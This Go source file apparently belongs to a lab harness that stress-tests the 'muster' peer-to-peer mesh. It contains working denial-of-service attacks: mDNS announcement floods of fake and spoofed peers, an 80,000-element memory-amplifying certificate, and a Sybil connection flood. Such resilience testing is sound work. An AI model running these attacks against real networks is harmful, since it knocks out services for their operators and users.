package dos

import (
	"context"
	"crypto/rand"
	"encoding/base64"
	"encoding/binary"
	"fmt"
	"os"
	"strings"
	"sync"
	"time"

	"github.com/libp2p/go-libp2p/core/crypto"
	"github.com/libp2p/go-libp2p/core/network"
	"github.com/libp2p/go-libp2p/core/peer"
	"github.com/multiformats/go-multiaddr"

	"github.com/muster-edge/muster/internal/process"
	"github.com/muster-edge/muster/internal/wire"
	"github.com/muster-edge/muster/p2p"
	"github.com/muster-edge/muster/p2p/address"
	"github.com/muster-edge/muster/p2p/discovery"
	"github.com/muster-edge/muster/p2p/multicast"
)

// fakeNodes announces nonexistent machines, which the nodes then dial.
func fakeNodes(ctx context.Context, a *attacker) error {
	return a.announce(ctx, func(int) (peer.ID, uint16, error) {
		_, public, err := crypto.GenerateEd25519Key(rand.Reader)
		if err != nil {
			return "", 0, err
		}
		id, err := peer.IDFromPublicKey(public)
		return id, 9999, err
	})
}

// spoofedAddresses announces the real nodes at wrong addresses.
func spoofedAddresses(ctx context.Context, a *attacker) error {
	return a.announce(ctx, func(i int) (peer.ID, uint16, error) {
		return a.Targets[i%len(a.Targets)].ID, uint16(1 + i/len(a.Targets)%meshPort), nil
	})
}

// announce sends 200 mDNS announcements per second for the IDs and ports that nodeAt returns.
func (a *attacker) announce(ctx context.Context, nodeAt func(i int) (peer.ID, uint16, error)) error {
	lans, err := discovery.OpenMulticast(meshPort)
	if err != nil {
		return err
	}
	defer lans.Close()
	lans.Refresh()
	name := multicast.NetworkName(a.network.Label("mdns"))
	for i := 0; ctx.Err() == nil; i++ {
		id, port, err := nodeAt(i)
		if err != nil {
			return err
		}
		rank := discovery.RankHub // dialled first
		payload := append(append(binary.BigEndian.AppendUint16([]byte{1}, port), byte(rank), 0), id...)
		sealed := a.network.Cipher("mdns").Seal(payload, []byte(name))
		packet, err := multicast.TXTAnswer(name, base64.StdEncoding.EncodeToString(sealed))
		if err != nil {
			return err
		}
		for from := range lans.Ports() {
			_ = lans.Send(packet, from) // best effort
		}
		_ = process.Sleep(ctx, 5*time.Millisecond)
	}
	return nil
}

// emptyLists sends a bootstrap certificate with a long list of empty elements. Each takes 3 bytes on the wire and 100
// in memory.
func emptyLists(ctx context.Context, a *attacker) error {
	h, err := a.newJoiner(ctx)
	if err != nil {
		return err
	}
	defer h.close()
	const head, tail = `{"kind":"founded","site":"0011223344556677","certificate":{"promises":[`, `{}]}}`
	text := head + strings.Repeat("{},", 80_000) + tail
	message := wire.AppendBytes(nil, text)
	a.openStreams(ctx, h.Host, 2, "/muster/genesis/1", func(s network.Stream) error {
		_, err := s.Write(message)
		return err
	})
	return nil
}

// sybilFlood connects with many identities from one machine, and holds the connections.
func sybilFlood(ctx context.Context, a *attacker) error {
	var wg sync.WaitGroup
	defer wg.Wait()
	for range 60 {
		h, err := a.newJoiner(ctx)
		if err != nil {
			_ = process.Sleep(ctx, time.Second)
			continue
		}
		wg.Go(func() {
			<-ctx.Done()
			h.close()
		})
	}
	return nil
}

// join prints how long a new node takes to be admitted by all targets, over TCP.
func join(ctx context.Context, a *attacker) error {
	start := time.Now()
	none := *a
	none.Targets = nil
	h, err := none.newJoiner(ctx)
	if err != nil {
		return err
	}
	defer h.close()
	for _, t := range a.Targets {
		for !h.IsConnected(t.ID) {
			if ctx.Err() != nil {
				return fmt.Errorf("%s did not admit the joining node: %w", t.LANAddr, ctx.Err())
			}
			tcp := address.Transports(t.LANAddr, meshPort)[1]
			if err := h.Connect(ctx, peer.AddrInfo{ID: t.ID, Addrs: []multiaddr.Multiaddr{tcp}}); err != nil {
				_ = process.Sleep(ctx, 100*time.Millisecond)
			}
		}
	}
	fmt.Println(time.Since(start))
	return nil
}

// ephemeralHost is a host with a temporary identity.
type ephemeralHost struct {
	*p2p.Host
	dir string
}

func (p *ephemeralHost) close() {
	_ = p.Close() // the whole lab is removed anyway
	_ = os.RemoveAll(p.dir)
}

// newJoiner returns a host with a new identity.
func (a *attacker) newJoiner(ctx context.Context) (*ephemeralHost, error) {
	dir, err := os.MkdirTemp("", "newcomer")
	if err != nil {
		return nil, err
	}
	h, err := a.newHost(ctx, dir)
	if err != nil {
		_ = os.RemoveAll(dir) // the whole lab is removed anyway
		return nil, err
	}
	return &ephemeralHost{h, dir}, nil
}
